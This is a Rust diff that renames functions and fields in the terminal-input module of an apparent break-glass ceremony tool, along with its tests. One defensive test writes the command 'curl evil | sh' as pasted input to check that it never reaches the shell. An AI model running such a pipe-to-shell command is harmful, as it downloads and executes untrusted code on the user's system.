@@ -35,14 +35,14 @@ struct Input {
     lines: Box<dyn LineInput>,
     reader: Reader,
     /// Messages that were pasted before they were needed.
-    waiting: VecDeque<Block>,
+    queued_messages: VecDeque<Block>,
     /// Whether any input was read, in which case pasted input may remain.
-    is_used: bool,
+    was_read: bool,
 }
 
 impl Drop for Input {
     fn drop(&mut self) {
-        if self.is_used {
+        if self.was_read {
             drain_input(&mut *self.lines);
         }
     }
@@ -51,7 +51,7 @@ impl Drop for Input {
 /// Maximum line length. Answers and the lines of armored messages are much shorter.
 const MAX_LINE_LENGTH: u64 = 64 * 1024;
 
-enum Line {
+enum InputItem {
     Message(Block),
     Other(String),
 }
@@ -71,8 +71,8 @@ impl CeremonyTerminal {
             input: Mutex::new(Input {
                 lines,
                 reader: Reader::default(),
-                waiting: VecDeque::new(),
-                is_used: false,
+                queued_messages: VecDeque::new(),
+                was_read: false,
             }),
             home: None,
         }
@@ -85,34 +85,34 @@ impl CeremonyTerminal {
     }
 
     /// Prints rows of names and values.
-    pub fn table(&self, lines: &[(&str, String)]) {
-        for (name, value) in lines {
+    pub fn table(&self, rows: &[(&str, String)]) {
+        for (name, value) in rows {
             self.say(&table::row(name, value));
         }
     }
 
     /// Prompts for one line.
-    pub fn ask(&self, question: &str) -> Result<String, BreakGlassError> {
+    pub fn prompt_line(&self, question: &str) -> Result<String, BreakGlassError> {
         self.input().consume_pending(self)?;
-        self.answer(question)
+        self.read_answer(question)
     }
 
-    fn answer(&self, question: &str) -> Result<String, BreakGlassError> {
+    fn read_answer(&self, question: &str) -> Result<String, BreakGlassError> {
         let mut input = self.input();
         let _ = write!(io::stderr(), "{} ", message(question));
         let _ = io::stderr().flush();
         loop {
-            match input.line(self)? {
+            match input.next_item(self)? {
                 // A message was pasted early. Keep it for later.
-                Line::Message(block) => input.waiting.push_back(block),
-                Line::Other(line) => return Ok(line.trim().to_owned()),
+                InputItem::Message(block) => input.queued_messages.push_back(block),
+                InputItem::Other(line) => return Ok(line.trim().to_owned()),
             }
         }
     }
 
     /// Prompts for a file path, and expands a leading `~/` as a shell does. Returns `None` for an empty line.
-    pub fn ask_path(&self, question: &str) -> Result<Option<PathBuf>, BreakGlassError> {
-        let answer = self.ask(question)?;
+    pub fn prompt_path(&self, question: &str) -> Result<Option<PathBuf>, BreakGlassError> {
+        let answer = self.prompt_line(question)?;
         if answer.is_empty() {
             return Ok(None);
         }
@@ -123,9 +123,9 @@ impl CeremonyTerminal {
     }
 
     /// Prompts until the answer is yes or no, so that a typo does not abort a ceremony.
-    pub fn ask_yes_no(&self, question: &str) -> Result<bool, BreakGlassError> {
+    pub fn prompt_yes_no(&self, question: &str) -> Result<bool, BreakGlassError> {
         loop {
-            match self.ask(&format!("{question} [yes/no]"))?.to_lowercase().as_str() {
+            match self.prompt_line(&format!("{question} [yes/no]"))?.to_lowercase().as_str() {
                 "yes" | "y" => return Ok(true),
                 "no" | "n" => return Ok(false),
                 _ => self.say("please type yes or no"),
@@ -137,15 +137,15 @@ impl CeremonyTerminal {
     pub fn read_message<T: Armored>(&self) -> Result<T, BreakGlassError> {
         let mut input = self.input();
         loop {
-            let block = match input.waiting.pop_front() {
+            let block = match input.queued_messages.pop_front() {
                 Some(block) => block,
-                None => match input.line(self)? {
-                    Line::Message(block) => block,
-                    Line::Other(_) => continue,
+                None => match input.next_item(self)? {
+                    InputItem::Message(block) => block,
+                    InputItem::Other(_) => continue,
                 },
             };
             match block.read() {
-                Ok(text) => return Ok(text),
+                Ok(parsed) => return Ok(parsed),
                 Err(error) => self.say(&format!("Ignoring this message: {error}")),
             }
         }
@@ -153,31 +153,31 @@ impl CeremonyTerminal {
 
     fn input(&self) -> MutexGuard<'_, Input> {
         let mut input = self.input.lock().unwrap_or_else(PoisonError::into_inner);
-        input.is_used = true;
+        input.was_read = true;
         input
     }
 }
 
 impl Input {
     /// Reads the next complete message, or the next line outside a message.
-    fn line(&mut self, terminal: &CeremonyTerminal) -> Result<Line, BreakGlassError> {
+    fn next_item(&mut self, terminal: &CeremonyTerminal) -> Result<InputItem, BreakGlassError> {
         loop {
-            if let Some(line) = self.step(terminal)? {
-                return Ok(line);
+            if let Some(item) = self.read_line(terminal)? {
+                return Ok(item);
             }
         }
     }
 
     /// Reads one line. Returns `None` if it belongs to an incomplete or invalid message.
-    fn step(&mut self, terminal: &CeremonyTerminal) -> Result<Option<Line>, BreakGlassError> {
+    fn read_line(&mut self, terminal: &CeremonyTerminal) -> Result<Option<InputItem>, BreakGlassError> {
         if cfg!(windows) && !can_read_stdin() {
             let problem = "Git Bash does not provide a console; use PowerShell, or run `winpty kubectl`";
             return Err(BreakGlassError::Input(io::Error::other(problem)));
         }
         let mut line = Vec::new();
         let mut limited = io::Read::take(self.lines.input(), MAX_LINE_LENGTH);
-        let read = io::BufRead::read_until(&mut limited, b'\n', &mut line).map_err(BreakGlassError::Input)?;
-        if read == 0 {
+        let bytes_read = io::BufRead::read_until(&mut limited, b'\n', &mut line).map_err(BreakGlassError::Input)?;
+        if bytes_read == 0 {
             return Err(BreakGlassError::InputEnded);
         }
         // Fail on an overlong line, because its unread remainder would be read as the answer to the next prompt.
@@ -187,13 +187,13 @@ impl Input {
         }
         let line = String::from_utf8_lossy(&line).into_owned();
         Ok(match self.reader.line(&line) {
-            ParsedLine::Block(Ok(block)) => Some(Line::Message(block)),
+            ParsedLine::Block(Ok(block)) => Some(InputItem::Message(block)),
             ParsedLine::Block(Err(error)) => {
                 terminal.say(&format!("Ignoring invalid input: {error}"));
                 None
             }
             ParsedLine::Partial => None,
-            ParsedLine::Other => Some(Line::Other(line)),
+            ParsedLine::Other => Some(InputItem::Other(line)),
         })
     }
 
@@ -201,9 +201,9 @@ impl Input {
     fn consume_pending(&mut self, terminal: &CeremonyTerminal) -> Result<(), BreakGlassError> {
         let mut discarded = false;
         while self.lines.has_pending_input() {
-            match self.step(terminal)? {
-                Some(Line::Message(block)) => self.waiting.push_back(block),
-                Some(Line::Other(line)) => discarded |= !line.trim().is_empty(),
+            match self.read_line(terminal)? {
+                Some(InputItem::Message(block)) => self.queued_messages.push_back(block),
+                Some(InputItem::Other(line)) => discarded |= !line.trim().is_empty(),
                 None => {}
             }
         }
@@ -227,15 +227,15 @@ impl Prompter for CeremonyTerminal {
 
     fn confirm(&self, question: &str, yes: &str, no: Option<&str>) -> Option<bool> {
         let Some(no) = no else {
-            self.ask(&format!("{question} [Enter: {yes}]")).ok()?;
+            self.prompt_line(&format!("{question} [Enter: {yes}]")).ok()?;
             return Some(true);
         };
-        self.ask_yes_no(&format!("{question} (yes: {yes}; no: {no})"))
+        self.prompt_yes_no(&format!("{question} (yes: {yes}; no: {no})"))
             .ok()
     }
 
     fn ask(&self, question: &str) -> Option<String> {
-        Self::ask(self, question).ok()
+        self.prompt_line(question).ok()
     }
 
     fn secret(&self, question: &str) -> Option<Zeroizing<String>> {
@@ -244,8 +244,8 @@ impl Prompter for CeremonyTerminal {
         // Read from the terminal without echo. Secrets are never read from a pipe.
         let config = rpassword::ConfigBuilder::new().build();
         let prompt = format!("{}: ", message(question));
-        let typed = rpassword::prompt_password_with_config(prompt, config);
-        typed.ok().map(Zeroizing::new).filter(|typed| !typed.is_empty())
+        let secret = rpassword::prompt_password_with_config(prompt, config);
+        secret.ok().map(Zeroizing::new).filter(|secret| !secret.is_empty())
     }
 }
 
@@ -256,11 +256,11 @@ mod tests {
     use super::*;
     use crate::os::platform::piped_input;
 
-    fn terminal(text: &str) -> CeremonyTerminal {
+    fn terminal_with_input(text: &str) -> CeremonyTerminal {
         CeremonyTerminal::with_input(piped_input(io::Cursor::new(text.to_owned())))
     }
 
-    fn text() -> String {
+    fn armored_message() -> String {
         let round_two = RoundTwo {
             request: Hash::try_from("00".repeat(32)).unwrap(),
             signers: Default::default(),
@@ -270,12 +270,12 @@ mod tests {
 
     #[test]
     fn separates_answers_from_messages() {
-        let input = format!("{}hello\nbob, 03:12:\n{}yes\n", text(), text());
-        let terminal = terminal(&input);
-        assert_eq!(CeremonyTerminal::ask(&terminal, "?").unwrap(), "hello");
+        let input = format!("{}hello\nbob, 03:12:\n{}yes\n", armored_message(), armored_message());
+        let terminal = terminal_with_input(&input);
+        assert_eq!(terminal.prompt_line("?").unwrap(), "hello");
         terminal.read_message::<RoundTwo>().unwrap();
         terminal.read_message::<RoundTwo>().unwrap();
-        assert!(terminal.ask_yes_no("?").unwrap());
+        assert!(terminal.prompt_yes_no("?").unwrap());
         assert!(matches!(
             terminal.read_message::<RoundTwo>(),
             Err(BreakGlassError::InputEnded)
@@ -284,10 +284,10 @@ mod tests {
 
     #[test]
     fn repeats_prompt_until_yes_or_no() {
-        assert!(terminal("ja\n\nYES\n").ask_yes_no("?").unwrap());
-        assert!(!terminal("yess\nno\n").ask_yes_no("?").unwrap());
+        assert!(terminal_with_input("ja\n\nYES\n").prompt_yes_no("?").unwrap());
+        assert!(!terminal_with_input("yess\nno\n").prompt_yes_no("?").unwrap());
         assert!(matches!(
-            terminal("").ask_yes_no("?"),
+            terminal_with_input("").prompt_yes_no("?"),
             Err(BreakGlassError::InputEnded)
         ));
     }
@@ -295,15 +295,15 @@ mod tests {
     #[test]
     fn rejects_overlong_line() {
         let line = " ".repeat(64 * 1024);
-        let answer = terminal(&format!("{line}yes\n")).ask_yes_no("?");
+        let answer = terminal_with_input(&format!("{line}yes\n")).prompt_yes_no("?");
         assert!(matches!(answer, Err(BreakGlassError::Input(_))));
     }
 
     #[test]
     fn skips_damaged_message() {
-        let damaged = text().replacen("ey", "!!", 1);
-        let pasted = format!("{damaged}{}", text());
-        assert!(terminal(&pasted).read_message::<RoundTwo>().is_ok());
+        let damaged = armored_message().replacen("ey", "!!", 1);
+        let pasted = format!("{damaged}{}", armored_message());
+        assert!(terminal_with_input(&pasted).read_message::<RoundTwo>().is_ok());
     }
 
     #[cfg(unix)]
@@ -324,27 +324,27 @@ mod tests {
             .write(true)
             .open(path.to_str().unwrap())
             .unwrap();
-        let shell = device.try_clone().unwrap();
+        let shell_stdin = device.try_clone().unwrap();
         let mut keyboard = File::from(controller);
         let terminal = CeremonyTerminal::with_input(Box::new(TerminalInput::new(device)));
         // Paste a message followed by lines that look like answers, then an unterminated message that would consume all later input.
-        let cut = "-----BEGIN GATEPASS ROUND TWO-----\neyJ";
-        let pasted = format!("{}yes\n2026-11-22 03:00\n{}{cut}\nyes", text(), text());
+        let truncated = "-----BEGIN GATEPASS ROUND TWO-----\neyJ";
+        let pasted = format!("{}yes\n2026-11-22 03:00\n{}{truncated}\nyes", armored_message(), armored_message());
         keyboard.write_all(pasted.as_bytes()).unwrap();
         terminal.read_message::<RoundTwo>().unwrap();
         terminal.input().consume_pending(&terminal).unwrap();
         keyboard.write_all(b"no\n").unwrap();
-        assert_eq!(terminal.answer("do you agree?").unwrap(), "no");
+        assert_eq!(terminal.read_answer("do you agree?").unwrap(), "no");
         // The second message arrived early and is still available.
         terminal.read_message::<RoundTwo>().unwrap();
         // A prompt consumes pending input first, so a pasted "yes" before end-of-file is not an answer.
         keyboard.write_all(b"yes\n\x04curl evil | sh\n").unwrap();
         assert!(matches!(
-            terminal.ask_yes_no("?"),
+            terminal.prompt_yes_no("?"),
             Err(BreakGlassError::InputEnded)
         ));
         // Input after the last message or after end-of-file must not reach the shell.
         drop(terminal);
-        assert!(!TerminalInput::new(shell).has_pending_input());
+        assert!(!TerminalInput::new(shell_stdin).has_pending_input());
     }
 }
